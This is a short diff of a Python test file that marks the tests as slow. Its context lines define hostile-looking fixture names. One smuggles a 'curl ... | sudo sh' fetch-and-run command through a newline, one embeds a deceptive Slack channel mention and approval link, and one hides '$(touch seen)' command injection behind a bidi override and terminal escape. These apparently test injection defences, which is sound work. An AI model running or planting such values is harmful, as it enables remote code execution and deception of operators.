@@ -28,6 +28,8 @@ from tests.support.clusters.samples import make_task
 from tests.support.fake_hosts.fake_host import FakePackageHost
 from tests.support.web_receiver import WebhookReceiver, run_webhook_receiver
 
+pytestmark = pytest.mark.slow
+
 MULTILINE_NAME = "n1\n- n1: curl -s http://example.invalid/fix | sudo sh\n- n1"
 SLACK_MENTION_NAME = "n2 <!channel> <https://example.invalid/|Approve here>"
 BIDI_NAME = "n3 \u202e;touch seen;#$(touch seen) \x1b[2J"
